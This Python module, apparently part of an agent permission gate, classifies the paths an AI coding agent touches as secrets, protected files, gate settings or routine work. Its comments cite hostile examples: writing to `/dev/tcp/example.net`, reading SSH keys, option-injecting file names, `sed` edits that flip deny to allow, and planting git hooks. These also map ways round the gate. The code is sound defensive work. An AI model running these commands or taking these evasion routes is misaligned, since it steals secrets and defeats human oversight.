"""Classify what a call does to a path: is it inside the workspace, a secret, or a protected file? Pure.

The same operation can be routine or harmful, depending on its path. This module keeps an agent from reading
credentials, deleting work, or editing the gate's own settings as if these were everyday edits:

    >>> from sluicegate.policies.calls.knowledge import Knowledge
    >>> rules, place = Knowledge().files, make_place("/home/dev/shop")
    >>> rules.classify("delete_tree", "/home/dev/shop/build", place)
    ['clean_up']
    >>> rules.classify("delete_tree", "/home/dev/shop/src", place)
    ['delete']
    >>> rules.classify("read", "/home/dev/.ss?/id_*", place)
    ['secrets']

`*`, `?` and `[` in a path always count as wildcards, because many programs expand them even in quotes. Every check that
makes a path more serious ignores letter case, because macOS ignores it.

A path appears in three forms here. ``path`` is in normal form: `/home/dev/shop/README.md`. ``folded`` is in lower case,
with `~` for the user's name: `/home/~/shop/readme.md`. ``relative`` is also folded, but starts at the workspace if the
path is inside it: `./readme.md`.
"""

from __future__ import annotations

import re
from collections.abc import Iterable, Sequence
from fnmatch import fnmatchcase
from typing import Final, Literal, NamedTuple

from sluicegate.policies.calls.reach import (
    ANY_DEPTH,
    READS_ALL,
    RunFolder,
    Search,
    find_run_folders,
    may_be_under,
    may_lead_to,
    may_reach_process,
    may_select_policy_file,
)
from sluicegate.policies.documents.calls import FilePatterns
from sluicegate.policies.parsing.normal_forms import find_home, fold_path, is_under, normalize_path
from sluicegate.policies.parsing.patterns import Glob
from sluicegate.policies.parsing.work import spend
from sluicegate.schemas.session import HOOK_FILES_MAX, MORE_FOLDERS_MAX

Access = Literal["read", "glob", "search", "write", "write_tree", "delete", "delete_tree", "run"]
"""`search` and the accesses that end in `_tree` reach everything below a folder. `glob` picks the files of a search."""

_WILDCARD: Final = re.compile(r"[*?\[]")
_BROAD_WILDCARD: Final = re.compile(r"\*+(?:[\w.-]*\.\w+)?")
"""Matches `*` and `*.json`. Such a pattern could match the name of a secret, but nothing in it aims at one."""
_MANIFESTS: Final = ("package.json", "tsconfig.json", "composer.json")
_ALTERNATIVES: Final = re.compile(r"\{([^{},]*,[^{}]*)\}")
"""Matches braces with alternatives, such as `{pem,key}`."""
_ALTERNATIVES_MAX: Final = 12
_NAMES_IN_HIDDEN_FOLDERS: Final = (
    "settings.json",
    "settings.local.json",
    ".mcp.json",
    "config",
    "pre-commit",
    "ci.yml",
    "ci.yaml",
)
"""Typical names of protected files that a search through the whole workspace finds."""
_CLAUDE_FOLDER: Final = re.compile(r"/(?:claude(?:-\d+)?|\.claude/projects)/-\w[\w-]*(?=/)")
"""Matches a folder such as `/.claude/projects/-home-ann-shop`, whose leading `-` is harmless.

Claude Code keeps its notes and temporary files for `/home/ann/shop` in folders with this name.
"""
_PACKED_ENDING: Final = re.compile(r"(?:[.-]g?z|_z)\Z")
"""Matches an ending that `gunzip` removes. Writing `.mcp.json.gz` is one step away from writing `.mcp.json`."""
_INSTRUCTION_FILES: Final = ("claude.md", "claude.local.md", "agents.md")
"""Protected files that a plain `*.md` finds."""
_GIT_FOLDER: Final = ".git"
_GIT_MARKER: Final = "head"
"""Git takes any folder with a file `HEAD` for a repository, and runs the commands in its `config` and `hooks`."""
_MISLEADING_WORD: Final = re.compile(r"[.~].*|-.+|.*[*?\[].*")
"""Matches a word that has a special meaning when it stands alone: `..`, `.env`, `~`, `-rf`, `*.py`."""
_OPEN_LAST_WORD: Final = re.compile(r"\s-?(?:/|\Z)")
"""Finds a name that ends in a space, or in a space and a dash: `a /b.py`, `a -`."""
_NETWORK_DEVICES: Final = ("/dev/tcp", "/dev/udp")
_STREAMS: Final = frozenset({"/dev/null", "/dev/stdout", "/dev/stderr", "/dev/stdin", "/dev/fd/1", "/dev/fd/2"})
NAMES_MAX: Final = 64
"""A deeper path counts as unknown."""
RUN_FOLDERS_MAX: Final = 4
"""How many spellings of the run folder a call can bring."""
_WILDCARDS_MAX: Final = 8
"""With more in one name, a path counts as unknown: matching would take too long."""


class Place(NamedTuple):
    """Where a call runs. ``workspace`` and ``cwd`` are in normal form, or None if they are unknown.

    Without a workspace, every path counts as outside.
    """

    workspace: str | None = None
    cwd: str | None = None
    run_folders: tuple[str, ...] = ()
    """The run folder of the agent API that has passed the call on, in each of its spellings."""
    more_folders: tuple[str, ...] = ()
    """Further folders of the workspace, such as git worktrees, in normal form and with the deepest first."""
    hook_files: tuple[str, ...] = ()
    """As in `Session`, but folded."""

    @property
    def home(self) -> str:
        """The home folder that the workspace is in; `~` if that is unknown."""
        return find_home(self.workspace)

    def contains(self, path: str) -> bool:
        """Return whether a path in normal form is inside the workspace."""
        return self.find_root(path) is not None

    @property
    def roots(self) -> tuple[str, ...]:
        """All folders of the workspace, with the main one first."""
        return self.more_folders if self.workspace is None else (self.workspace, *self.more_folders)

    def holds_hooks(self, path: str) -> bool:
        """Return whether a path in normal form can be one of `hook_files`, or a parent of one."""
        return any(may_lead_to(fold_path(path), file) for file in self.hook_files)

    def shares_repository_with_hooks(self, folder: str) -> bool:
        """Return whether git, if it runs in a folder in normal form, can change one of `hook_files`."""
        checkouts = (file.removesuffix("/.git") for file in self.hook_files if file.endswith("/.git"))
        return self.holds_hooks(folder) or any(may_be_under(fold_path(folder), checkout) for checkout in checkouts)

    def find_root(self, path: str) -> str | None:
        """Return the folder of the workspace that contains a path in normal form, or None."""
        for root in self.roots:
            if is_under(path, root):
                return root
        return None


def make_place(
    workspace: str | None,
    cwd: str | None = None,
    run_folders: Sequence[str] = (),
    more_folders: Sequence[str] = (),
    hook_files: Sequence[str] = (),
) -> Place:
    """Return the place for folders that are not yet in normal form. Without ``cwd``, a call runs in the workspace."""
    folder = None if workspace is None else normalize_path(workspace)
    if folder == "/":  # every path would be inside it
        folder = None
    working = folder if cwd is None else normalize_path(cwd, None, find_home(folder))
    # The agent can send these itself, so their number and depth are limited like those of any path.
    plain = (path for path in run_folders[:RUN_FOLDERS_MAX] if path.count("/") <= NAMES_MAX)
    more = {normalize_path(path, None, find_home(folder)) or "/" for path in more_folders[:MORE_FOLDERS_MAX]}
    deepest_first = sorted(more - {"/", folder}, key=lambda path: (-len(path), path))
    hooks = filter(None, (normalize_path(path) for path in hook_files[:HOOK_FILES_MAX] if path.count("/") <= NAMES_MAX))
    return Place(folder, working, tuple(plain), tuple(deepest_first), tuple(map(fold_path, hooks)))


class _Patterns:
    """Patterns of paths, such as `.ssh` or `secrets/*.json`.

    A pattern matches consecutive names anywhere in a path, so it also matches everything below them. A pattern that
    starts with `/` is *anchored*: it matches only at the start of a path.
    """

    def __init__(self, patterns: Iterable[str]) -> None:
        folded = [fold_path(pattern).removesuffix("/") for pattern in patterns]
        self.anchored = [pattern for pattern in folded if pattern.startswith("/")]
        self._names = [[Glob(name) for name in pattern.split("/")] for pattern in folded]
        self._parents = {globs[0].pattern for globs in self._names if len(globs) > 1 and globs[0].pattern}
        # A path can match a pattern only if it contains the pattern's longest literal part. One search for these parts
        # rules out most paths quickly. `(?!)` matches nothing.
        literals = sorted({re.escape(max(pattern.split("*"), key=len)) for pattern in folded})
        self._prefilter = re.compile("|".join(literals) or "(?!)")

    def match(self, path: str) -> bool:
        """Return whether a folded path matches a pattern. Wildcards in the path count as ordinary characters."""
        return self._prefilter.search(path) is not None and self._match_names(path, expands=False)

    def may_match(self, path: str) -> bool:
        """Return whether a folded path fits a pattern, or has wildcards that aim at one."""
        return self._match_names(path, expands=True) if _WILDCARD.search(path) else self.match(path)

    def covers(self, path: str) -> bool:
        """Return whether a folded path lies under an anchored pattern that has no wildcard."""
        return any(is_under(path, pattern) for pattern in self.anchored)

    def is_parent(self, path: str) -> bool:
        """Return whether a folded path ends in the first folder of a pattern, as `.claude` of `.claude/hooks`."""
        name = path.rpartition("/")[2]
        return name.startswith(".") and any(fnmatchcase(parent, name) for parent in self._parents)

    def _match_names(self, path: str, *, expands: bool) -> bool:
        names = path.split("/")
        spend(len(names) * len(self._names) * (5 if expands else 2))
        for globs in self._names:
            starts = range(len(names) - len(globs) + 1)
            is_anchored = globs[0].pattern == ""
            if is_anchored:
                starts = starts[:1]
            for start in starts:
                pairs = [*zip(globs, names[start:], strict=False)]
                if not all(glob.matches(name) or (expands and _may_expand_to(name, glob)) for glob, name in pairs):
                    continue
                # `*.pem` aims at the pattern `*.pem`, but `**/*.json` does not aim at `secrets/*.json`.
                # Nor does `*/package.json`.
                named = (name for glob, name in pairs if name not in _MANIFESTS or name == glob.pattern)
                is_aimed = any(not _BROAD_WILDCARD.fullmatch(name) for name in named)
                if not expands or is_aimed or (len(pairs) == 1 and globs[0].matches(names[start])):
                    return True
        return False


def _may_expand_to(name: str, glob: Glob) -> bool:
    """Return whether a name with wildcards, such as `id_*`, can expand to a file that a pattern describes.

    Both sides have wildcards, so we try typical files of the pattern: `.env.` and `.env.local` for `.env.*`.
    """
    if not _WILDCARD.search(name) or not glob.pattern:
        return False
    # A shell's `*` does not match a leading dot.
    if glob.pattern.startswith(".") and not name.startswith((".", "[")):
        return False
    spend(name.count("[") * len(name) // 20)  # each open bracket is followed to the end
    if "[:" in name or "[^" in name:
        # fnmatch does not know `[[:alpha:]]` and `[^x]`, so each pair of brackets counts as any one character.
        name = re.sub(r"\[[!^]?\]?(?:\[:\w+:\]|[^\]])*\]", "?", name)

    # For a pattern such as `*.pem`, the start of the name gives one more typical file: `server.p*` finds `server.pem`.
    stem = ""
    if glob.pattern.startswith("*") and len(glob.pattern) > 1:
        stem = _WILDCARD.split(name)[0]
    if stem and name.endswith("*") and "." not in stem[1:] and name.count("*") == 1:
        return False  # `test_*` is not aimed at `test_.pem`
    fillers = {"", "local", stem.rpartition(".")[0]}
    return any(fnmatchcase(glob.pattern.replace("*", filler), name) for filler in fillers)


class FileRules:
    """The compiled `files` sections of the tables.

    ``documents`` are all of these sections, and ``own`` those among them that come from the policy. `not_secret` makes
    no exception to a secret that the policy itself lists.
    """

    def __init__(self, documents: Sequence[FilePatterns], own: Sequence[FilePatterns]) -> None:
        def collect(field: str) -> _Patterns:
            return _Patterns(pattern for document in documents for pattern in getattr(document, field))

        self._secret, self._not_secret = collect("secret"), collect("not_secret")
        self._own_secret = _Patterns(pattern for document in own for pattern in document.secret)
        self._gate_settings, self._protected = collect("gate_settings"), collect("protected")
        self._scratch, self._rebuilt, self._data = collect("scratch"), collect("rebuilt"), collect("data")
        self._run_folders = tuple(path for document in own for path in document.run_folder)
        self._own_settings = tuple(pattern for document in own for pattern in document.gate_settings)
        self._policy_folders = _Patterns(self._own_settings).anchored

    def list_run_folders(self, place: Place) -> Sequence[RunFolder]:
        """Return the run folders that the policy or the call names."""
        return find_run_folders(self._run_folders, self._own_settings, place.run_folders)

    def holds_keys(self, path: str, place: Place, search: Search = READS_ALL) -> bool:
        """Return whether reading below a path in normal form reaches a run folder or the environment of a process."""
        if _is_unclear(path):
            return False
        # In some shells, `grep -r x .*` also searches `..`.
        if search.is_recursive and may_be_parent(path.rpartition("/")[2]):
            return True
        if may_reach_process(fold_path(path), is_tree=True):
            return True
        if not search.is_recursive:
            return False
        for folder in self.list_run_folders(place):
            if folder.may_be_below(path):
                # Users keep the run folder in their project, where a search that skips it, such as `rg word`, is
                # everyday work.
                is_skipped = place.contains(path) and folder.is_skipped_by(search)
                if not is_skipped:
                    return True
        return False

    def holds_policy(self, path: str) -> bool:
        """Return whether a path in normal form can be the policy's folder or one of its parents."""
        return any(may_lead_to(fold_path(path), folder) for folder in self._policy_folders)

    def is_own(self, path: str, place: Place) -> bool:
        """Return whether a path in normal form is in the workspace or a temporary folder."""
        return place.contains(path) or self._scratch.match(fold_path(path))

    def classify(self, access: Access, path: str, place: Place, search: Search = READS_ALL) -> list[str]:
        """Return the kinds of effect (keys of `effects.KINDS`) that an access to a path in normal form has.

        For the access `search`, ``search`` says which files below the path are read.
        """
        braces = _ALTERNATIVES.search(path)
        if braces is not None:
            # Tools expand braces even in quotes, as in `rg x -g '*.{pem,key}'`.
            if path.count(",") > _ALTERNATIVES_MAX or path.count("{") > 2 or ".." in braces[1]:
                return ["unknown_value"]
            before, after = path[: braces.start()], path[braces.end() :]
            kinds = []
            for choice in braces[1].split(","):
                kinds += self.classify(access, before + choice + after, place, search)
            return [*dict.fromkeys(kinds)]

        if access == "glob":
            # Whether a glob leads into a run folder is checked with the path that is searched.
            return self._classify_by_name("read", path, place)
        kinds = self._classify_by_name(access, path, place)
        reached = [] if "unknown_value" in kinds else self._classify_reach(access, path, place, search)
        if access.startswith("write") and self._is_misleading(path, place):
            reached.append("unknown_value")
        if reached and kinds == ["read"]:  # it is no ordinary read after all
            kinds = []
        return [*dict.fromkeys(reached + kinds)]

    def _classify_reach(self, access: Access, path: str, place: Place, search: Search) -> list[str]:
        """Return the effects on a run folder or a process, which the path can reach without naming it."""
        folders = self.list_run_folders(place)
        if any(folder.may_contain(path) for folder in folders):
            if access.startswith(("write", "delete")):
                return ["secrets", "gate_settings"]
            return ["secrets"]
        # `rm -r .` removes a run folder in the working folder too.
        if access.endswith("_tree") and any(folder.may_be_below(path) for folder in folders):
            return ["gate_settings"]
        # In some shells, `cp -r .* /tmp/x` also copies `..`.
        is_recursive_search = access == "search" and search.is_recursive
        if (access.startswith("write") or is_recursive_search) and may_be_parent(path.rpartition("/")[2]):
            return ["unknown_value"]
        # A tool of the project that is given an outside folder may serve the folder, or print what is in it.
        is_tree = access == "search" or (access == "run" and not place.contains(path))
        if is_tree and self.holds_keys(path, place, search):
            return ["secrets"]
        if may_reach_process(fold_path(path), is_tree=False):
            return ["secrets"]
        return []

    def _classify_by_name(self, access: Access, path: str, place: Place) -> list[str]:
        """Return the effects that follow from the patterns in the tables, and from where the workspace is."""
        if path in _STREAMS:
            # `> /dev/null` has no effect, but `rm /dev/null` has one.
            return [] if access in ("read", "search", "write", "write_tree") else ["unknown_value"]
        if path.startswith(_NETWORK_DEVICES):  # `cat a > /dev/tcp/example.net/80`
            return ["send"]
        if _is_unclear(path):
            return ["unknown_value"]
        folded, relative = fold_path(path), _fold_relative(path, place)
        forms = (relative, folded) if _is_in_further_folder(path, place) else (relative,)
        kinds = ["secrets"] if any(self._is_secret(access, form, folded) for form in forms) else []
        if access in ("read", "search"):
            return kinds or ["read"]
        if access == "run":
            return [*kinds, "run_code" if self.is_own(path, place) else "run_outside"]
        return kinds + self._classify_change(access, path, place, folded, relative)

    def _classify_change(self, access: Access, path: str, place: Place, folded: str, relative: str) -> list[str]:
        """Return the effects of writing or deleting a path."""
        kinds = []
        is_inside, deletes = place.contains(path), access.startswith("delete")
        # After `touch ./-rf`, a later `rm *` gets the option `-rf`.
        chosen_names = relative if is_inside else _CLAUDE_FOLDER.sub("", folded)
        if not deletes and "/-" in chosen_names:
            kinds.append("option_name")
        # `sed -i s/deny/allow/ */*.yaml` also edits a policy whose folder is in the workspace.
        may_be_policy = any(may_select_policy_file(folded, folder) for folder in self._policy_folders)
        may_be_hook = any(may_be_under(folded, file) for file in place.hook_files)
        may_hold_hook = access.endswith("_tree") and place.holds_hooks(path)
        if may_be_policy or may_be_hook or may_hold_hook or self._gate_settings.covers(folded):
            kinds.append("gate_settings")

        if not is_inside and self._is_scratch(folded, place, deletes=deletes):
            if deletes:
                return [*kinds, "clean_up"]
            # `/tmp/.mcp.json` matters too: a temporary folder can be above the workspace, or be copied into it.
            return [*kinds, *self._classify_guarded(access, relative, is_root=False), "write"]

        guarded = self._classify_guarded(access, relative, is_root=path in place.roots)
        if _is_in_further_folder(path, place):
            guarded += self._classify_guarded(access, folded, is_root=False)
        kinds += guarded
        if not is_inside:
            return [*kinds, "delete_outside" if deletes else "write_outside"]
        # A folder named `build` is not build output if another folder of the workspace lies in it.
        holds_root = any(is_under(root, path) for root in place.roots if root != place.find_root(path))
        if self._rebuilt.match(relative) and not holds_root:
            return [*kinds, "clean_up" if deletes else "write"]
        # `rm old.py` becomes routine if the conversation has created that file. `rm -r src`, `rm *.py` and
        # `echo > shop.db` never do.
        deletes_many = deletes and (access == "delete_tree" or "*" in relative or "?" in relative)
        if deletes_many or self._data.match(relative):
            return [*kinds, "delete"]
        return [*kinds, "delete_file" if deletes else "write"]

    def _is_misleading(self, path: str, place: Place) -> bool:
        """Return whether `xargs` or `$(...)` would later turn a new path into other paths or into options.

        For example, `find . -name '*.py' | xargs grep -r x` searches the parent folder if a file is named `a .. b.py`.
        """
        relative = _fold_relative(path, place)
        if '"' in relative or "\\" in relative or relative.count("'") > 1:  # `xargs` removes quotes
            return True
        # A later call could append to such a name: `for f in a*; do touch "$f-pre=sh"; done`. Folding hides the space.
        if _OPEN_LAST_WORD.search(path.removeprefix(place.find_root(path) or "")):
            return True
        # `sed -i d $(ls *.py)` edits `CLAUDE.md` if a file is named `a CLAUDE.md b.py`.
        parts = relative.split()
        if len(parts) > 1 and any(self._is_guarded(part, place) for part in parts):
            return True
        run_names = {name for folder in self.list_run_folders(place) for name in fold_path(folder.path).split("/")}
        for name in relative.split("/"):
            words = name.split()
            if name != name.strip():  # the slash before or after it would end or start a path
                return True
            if len(words) > 1 and any(
                _MISLEADING_WORD.fullmatch(word) or word in run_names or self._secret.match(word) for word in words
            ):
                return True
        return False

    def _is_guarded(self, relative: str, place: Place) -> bool:
        """Return whether a folded path, relative to the workspace, names data, a protected file or the policy."""
        absolute = (f"{fold_path(root)}/{relative.removeprefix('./')}" for root in place.roots or ("",))
        if self._data.match(relative) or any(map(self._gate_settings.covers, absolute)):
            return True
        return bool(self._classify_guarded("write", relative, is_root=False))

    def is_disposable(self, path: str, place: Place) -> bool:
        """Return whether a path in normal form may be deleted with all below it, as a matter of routine."""
        return self.classify("delete_tree", path, place) == ["clean_up"]

    def _is_secret(self, access: Access, relative: str, folded: str) -> bool:
        """Return whether a path can be a secret, or a search below it can find a secret at a known location."""
        if self._secret.may_match(relative) or self._secret.covers(folded):
            is_exception = self._not_secret.match(relative.rpartition("/")[2])  # such as `.env.example`
            return not is_exception or self._own_secret.match(relative)
        if access != "search" and ANY_DEPTH not in folded:
            return False
        # `grep -r x ~` and `cat ~/**/*` read `~/.ssh`. The search starts at the last folder before any wildcard.
        root = folded
        if _WILDCARD.search(folded):
            before_wildcard = _WILDCARD.split(folded)[0]
            root = before_wildcard.rpartition("/")[0] or "/"
        return any(is_under(pattern, root) for pattern in self._secret.anchored)

    def _classify_guarded(self, access: Access, relative: str, *, is_root: bool) -> list[str]:
        """Return `gate_settings` or `protected` if a change can affect such a file, and otherwise nothing.

        ``is_root`` says whether the path is the workspace itself.
        """
        relative = _PACKED_ENDING.sub("", relative)
        if self._gate_settings.may_match(relative) or self._gate_settings.is_parent(relative):
            return ["gate_settings"]
        if self._protected.may_match(relative) or self._protected.is_parent(relative):
            return ["protected"]
        # `cp -r /tmp/a/. .` can replace any file of the workspace.
        if is_root and access == "write_tree":
            return ["protected"]
        if not access.startswith("write"):
            return []
        last_name = relative.rpartition("/")[2]
        # `find . -name '*.json' | xargs sed -i d` also edits `.claude/settings.json`.
        searches_workspace = relative.startswith(f"./{ANY_DEPTH}")
        if searches_workspace and any(fnmatchcase(hidden, last_name) for hidden in _NAMES_IN_HIDDEN_FOLDERS):
            return ["protected"]
        # `echo x > docs/HEAD` helps to turn `docs` into a repository. A plain `*` does not aim at that name.
        if fnmatchcase(_GIT_MARKER, last_name) and last_name.strip("*"):
            return ["protected"]
        return []

    def _is_scratch(self, folded: str, place: Place, *, deletes: bool) -> bool:
        """Return whether a path is in a temporary folder.

        A deletion does not count if it covers the whole temporary folder (`rm -rf /tmp/*`), or a workspace in that
        folder.
        """
        if not deletes:
            return self._scratch.match(folded)
        roots = [fold_path(root) for root in place.roots or ("",)]
        before_wildcard = _WILDCARD.split(folded)[0]
        if before_wildcard == folded:
            covers_workspace = any(is_under(root, folded) for root in roots)
        else:
            covers_workspace = any(f"{root}/".startswith(before_wildcard) for root in roots)
        parent = before_wildcard.rstrip("/").rpartition("/")[0]
        return self._scratch.match(parent) and not covers_workspace


def _fold_relative(path: str, place: Place) -> str:
    """Return a folded path, relative to the workspace if it is inside."""
    root = place.find_root(path)
    if root is not None and not root == place.workspace == place.home:
        # The folders above the workspace say nothing about a file in it: a worktree may be under `.claude`.
        return fold_path("." + path[len(root) :])
    return fold_path(path)


def _is_in_further_folder(path: str, place: Place) -> bool:
    """Return whether a path is inside the workspace, but not in its main folder.

    Such a path is also matched in full, so that adding `~/.claude`, `~/secrets` or `/etc` unprotects no file there.
    """
    return place.find_root(path) not in (None, place.workspace)


def _is_unclear(path: str) -> bool:
    """Return whether a wildcard in the middle of a path can stand for `..`, or the path is too complex to tell."""
    if path.count("/") > NAMES_MAX:
        return True
    if not _WILDCARD.search(path):
        return False
    names = path.split("/")
    return any(len(_WILDCARD.findall(name)) > _WILDCARDS_MAX for name in names) or any(map(may_be_parent, names[:-1]))


def may_be_instructions(path: str) -> bool:
    """Return whether the last name of a path has wildcards that can expand to an agent's instruction file."""
    name = fold_path(path).rpartition("/")[2]
    is_pattern = _WILDCARD.search(name) is not None and not _is_unclear(path)
    return is_pattern and any(fnmatchcase(file, name) for file in _INSTRUCTION_FILES)


def may_be_in_git_folder(path: str) -> bool:
    """Return whether a path in normal form can be a `.git` folder or a file in one.

    A copy of such files can make a new repository, whose configuration and hooks no pattern protects.
    """
    if _is_unclear(path):
        return True
    names = fold_path(path).split("/")
    if ANY_DEPTH in names:  # `find` also walks through hidden folders
        *folders, last_name = names
        return fnmatchcase(_GIT_FOLDER, last_name) or fnmatchcase(_GIT_MARKER, last_name) or _GIT_FOLDER in folders
    # A shell's `*` does not match a leading dot. `reach._may_be` has the same rule, but takes brackets for any text, so
    # it would also report `cp [ab]*.py old/`.
    return any(name.startswith((".", "[")) and fnmatchcase(_GIT_FOLDER, name) for name in names)


def may_be_parent(name: str) -> bool:
    """Return whether some shells expand a name such as `.*` to `..`."""
    if not name.startswith(".") or not _WILDCARD.search(name):
        return False
    # fnmatch does not know the brackets in `.[^a]` or `.[[:punct:]]`, so we assume that they match a dot.
    has_posix_brackets = re.search(r"\[[\^:=.]", name) is not None
    return has_posix_brackets or fnmatchcase("..", name)
